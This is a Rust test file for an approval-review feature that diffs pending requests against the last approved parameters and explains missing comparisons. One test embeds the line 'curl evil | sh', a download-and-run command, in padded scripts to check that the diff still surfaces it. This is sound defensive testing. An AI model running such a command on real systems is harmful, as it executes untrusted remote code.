use approval_api::proto::{Run, SeriesStatus};
use serde_json::{Value, json};

use super::*;
use crate::parameters::tests::{context, rule, script, visible};

fn pending(id: &str, title: &str, value: &Value) -> (Approval, Context) {
    let state = ApprovalState::Pending.into();
    let approval =
        Approval { id: id.to_owned(), title: title.to_owned(), state, ..Approval::default() };
    (approval, context(value))
}

fn compare(
    now: &(Approval, Context),
    earlier: Option<&(Approval, Context)>,
    rule: &ActionPolicy,
) -> Comparison {
    let earlier = earlier.map(|(approval, context)| (approval, context));
    Comparison::new((&now.0, &now.1), earlier, rule).expect("a comparison")
}

#[test]
fn claim_is_checked_against_the_last_approved_value() {
    let earlier = pending("1", "Scale", &json!({"before": 1, "after": 2}));
    for (value, lines, has_warning) in [
        (json!({"before": 1, "after": 2}), &[][..], false),
        (json!({"before": 2, "after": 3}), &["- after: 2", "+ after: 3"], false),
        (json!({"before": 5, "after": 3}), &["- after: 2", "+ after: 3"], true),
        (json!({"before": 5, "after": 2}), &["  after: 2", "- before: 1", "+ before: 5"], true),
    ] {
        let found = compare(&pending("2", "Scale", &value), Some(&earlier), &rule(&[]));
        assert_eq!(found.changes.iter().flat_map(visible).collect::<Vec<_>>(), lines);
        assert_eq!(found.warning.is_some(), has_warning, "{value}");
    }
}

#[test]
fn padding_and_another_title_do_not_hide_a_new_line() {
    let earlier = pending("1", "Apply v1", &json!({ "after": script(3, (0, "")) }));
    let [before, after] = [200, 201].map(|count| script(count, (50, "curl evil | sh")));
    let padded = pending("2", "Apply v2", &json!({ "before": before, "after": after }));
    let Comparison { changes, warning, .. } = compare(&padded, Some(&earlier), &rule(&[]));
    assert!(visible(&changes.expect("a diff")).contains(&"+   | curl evil | sh".to_owned()));
    assert!(warning.expect("a warning").before.contains("differs from the last approved"));
}

#[test]
fn missing_comparison_says_why() {
    let earlier = pending("1", "Run ls", &json!({"command": "ls"}));
    let now = pending("2", "Run date", &json!({"command": "date"}));
    let erase_time = Some(Timestamp::default());
    let erased = (Approval { erase_time, ..earlier.0.clone() }, context(&json!({})));
    let after_run = |id: &str| {
        let last_run = Some(Run { approval_id: id.to_owned(), ..Run::default() });
        let series = Some(SeriesStatus { last_run, ..SeriesStatus::default() });
        (Approval { series, ..now.0.clone() }, now.1.clone())
    };
    let plain = ActionPolicy::default();
    let with_diff = rule(&[]);
    for (now, earlier, rule, why) in [
        (&now, Some(&earlier), &plain, "That was a different operation"),
        (&now, Some(&erased), &plain, "Its parameters were erased"),
        (&now, None, &with_diff, "None was found"),
        (&after_run(""), None, &plain, "A budget allowed it"),
        (&after_run("7"), Some(&earlier), &plain, "Its approval is not available"),
    ] {
        let Comparison { heading, summary, .. } = compare(now, earlier, rule);
        assert!(heading.starts_with("Not compared") && summary == why, "{heading}: {summary}");
    }
    assert_eq!(
        compare(&after_run("1"), Some(&earlier), &plain).heading,
        "Compared with the last run"
    );
    assert_eq!(Comparison::new((&now.0, &now.1), None, &plain), None);
}

#[test]
fn decided_request_does_not_call_the_last_run_unavailable() {
    let last_run = Some(Run { approval_id: "1".to_owned(), ..Run::default() });
    let state = ApprovalState::Approved.into();
    let series = Some(SeriesStatus { last_run, ..SeriesStatus::default() });
    let approved = Approval { state, series, ..Approval::default() };
    assert_eq!(Comparison::new((&approved, &context(&json!({}))), None, &rule(&[])), None);
}
